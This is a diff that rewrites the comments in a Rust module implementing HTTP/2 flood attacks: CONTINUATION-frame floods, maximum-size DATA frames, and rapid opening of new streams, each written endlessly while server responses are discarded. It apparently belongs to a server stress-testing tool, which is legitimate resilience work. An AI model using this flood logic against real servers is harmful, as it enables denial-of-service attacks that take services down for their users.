@@ -1,5 +1,5 @@
-//! Floods: the same frames again and again, as fast as the connection accepts them. Answers are read and discarded, so
-//! that the server never waits to send them.
+//! Flood attacks, which send the same frames repeatedly, as fast as the connection accepts them. Responses are read and
+//! discarded, so the server never blocks on sending.
 
 use std::io;
 
@@ -21,17 +21,17 @@ use super::{
 };
 use crate::kinds::{Attack, Port};
 
-/// Number of bytes that are written at a time.
+/// Approximate number of bytes that a flood writes at a time.
 const PIECE_BYTES: usize = 16 * 1024;
-/// Number of frames in a piece, if each needs a stream number of its own.
+/// Maximum number of streams opened per write, for floods that need a new stream id for each repetition.
 const STREAMS_PER_PIECE: u32 = 256;
-/// The window of floods, which never limits the server.
+/// Flow control window that flooding connections advertise. It is large enough never to throttle the server.
 const WINDOW_BYTES: u32 = 1 << 30;
 
-/// Makes the next piece of a flood.
+/// A closure that returns the next chunk of bytes to send in a flood, or an empty chunk to stop.
 pub(super) type PieceGenerator = Box<dyn FnMut() -> Vec<u8>>;
 
-/// The beginning of a flood, and its continuation.
+/// Returns the bytes that start the flood for `attack`, and a generator for the chunks that follow.
 pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
     let mut begin = handshake(WINDOW_BYTES);
     let again: PieceGenerator = match attack {
@@ -44,7 +44,7 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
 
         Attack::Continuation => {
             begin.extend(frame(HEADERS, 0, 1, &call_headers(streaming(port))));
-            // Every second frame is empty. The others begin a header that is never indexed.
+            // Alternate between empty frames and frames with a literal header field that is not indexed.
             let mut field = Vec::new();
             literal(&mut field, b"a", b"");
             repeating(&[frame(CONTINUATION, 0, 1, &[]), frame(CONTINUATION, 0, 1, &field)].concat())
@@ -74,7 +74,7 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
             })
         }
 
-        // Frames of 16 MiB less a byte, the maximum of the length field.
+        // Frames of 16 MiB minus one byte, the largest size that the length field can express.
         _ => {
             begin.extend(frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port))));
             begin.extend(header(0x00ff_ffff, DATA, 0, 1));
@@ -85,13 +85,14 @@ pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
     (begin, again)
 }
 
-/// Repeats the same bytes.
+/// Returns a generator that repeats the given bytes forever.
 fn repeating(one: &[u8]) -> PieceGenerator {
     let piece = one.repeat(PIECE_BYTES.div_ceil(one.len()));
     Box::new(move || piece.clone())
 }
 
-/// Sends frames on each new stream. The connection ends when no stream numbers are left.
+/// Returns a generator that calls `each` to append the frames for one new stream after another. The flood stops when it
+/// runs out of stream ids.
 fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> PieceGenerator {
     let mut stream = 1;
     Box::new(move || {
@@ -107,7 +108,7 @@ fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> PieceGen
     })
 }
 
-/// Sends the flood until the server ends the connection.
+/// Sends `begin` followed by the chunks from `again`, discarding all responses, until the server closes the connection.
 pub(super) async fn endless(
     crowd: &AttackState,
     stream: TcpStream,
@@ -121,7 +122,7 @@ pub(super) async fn endless(
     }
 }
 
-/// Sends the same bytes until the server ends the connection.
+/// Sends `begin` once and then `again` repeatedly, until the server closes the connection.
 pub(super) async fn flood(crowd: &AttackState, stream: TcpStream, begin: &[u8], again: &[u8]) -> io::Result<()> {
     endless(crowd, stream, begin.to_vec(), repeating(again)).await
 }
@@ -137,13 +138,13 @@ async fn write_forever(
         write.write_all(&piece).await?;
         crowd.sent(piece.len());
         piece = again();
-        // Gives the other connections their turn.
+        // Let the other connections run.
         yield_now().await;
     }
     Ok(())
 }
 
-/// Reads to the end.
+/// Reads and discards all data until the peer closes the connection.
 pub(super) async fn discard(mut read: OwnedReadHalf) -> io::Result<()> {
     let mut buffer = vec![0; PIECE_BYTES];
     while read.read(&mut buffer).await? > 0 {}
